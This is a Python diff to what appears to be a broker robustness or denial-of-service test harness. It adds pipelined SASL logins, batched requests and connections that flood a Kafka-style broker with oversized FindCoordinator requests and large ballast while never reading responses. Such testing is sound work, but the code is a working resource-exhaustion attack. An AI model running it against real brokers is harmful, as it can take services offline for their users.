@@ -6,6 +6,7 @@ import socket
 import struct
 
 from batch import batch, record
+from guarded import expect
 from shapes import Many, request_bytes
 from texts import INVALID
 from wire import Closed, whole_request
@@ -37,6 +38,17 @@ def committing(group, topic, offset=0, metadata=""):
     return {"group_id": group, "topics": [{"name": topic, "partitions": [{"committed_offset": offset, "committed_metadata": metadata}]}]}
 
 
+def logged_in(broker, user, count):
+    """Returns new sockets. They log in together, so that a busy broker does not slow the attack down."""
+    clients = [broker.client(None) for _ in range(count)]
+    for api, fields in (("SaslHandshake", {"mechanism": "PLAIN"}), ("SaslAuthenticate", {"auth_bytes": f"\0{user}\0{user}-secret".encode()})):
+        for client in clients:
+            client.send(api, 1, fields)
+        for client in clients:
+            expect(client.receive())
+    return [client.socket for client in clients]
+
+
 class Holder:
     """Keeps `count` connections that send as much of their bytes as the broker takes, and read nothing. A round opens `opened_max` of them."""
 
@@ -47,8 +59,7 @@ class Holder:
         self.unsent = {}
 
     def __call__(self):
-        for _ in range(min(self.opened_max, self.count - len(self.unsent))):
-            connection = self.broker.client(self.user).socket
+        for connection in logged_in(self.broker, self.user, min(self.opened_max, self.count - len(self.unsent))):
             connection.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, self.RECEIVE_BUFFER_BYTES)
             connection.setblocking(False)
             self.unsent[connection] = memoryview(next(self.payloads))
@@ -99,8 +110,8 @@ class Asker:
     def __call__(self):
         connection, self.connection = self.connection or self.broker.client(self.user), None
         with contextlib.suppress(Closed):
-            for data in itertools.islice(self.requests, self.count):
-                connection.send_bytes(data)
+            connection.send_bytes(b"".join(itertools.islice(self.requests, self.count)))
+            for _ in range(self.count):
                 connection.receive_frame()
             self.connection = connection
 
@@ -118,7 +129,7 @@ def crowd(broker):
 def deaf(broker):
     """Large responses that stay unread, with a large frame behind them. It needs no permission."""
     find = whole_request("FindCoordinator", 4, {"coordinator_keys": [f"{number:032000}" for number in range(250)]}, 1)
-    return Holder(broker, "nobody", 20, itertools.repeat(find + ballast(5 * MB)))
+    return Holder(broker, "nobody", 20, itertools.repeat(find + ballast(5 * MB)), opened_max=1)
 
 
 def joiner(broker):
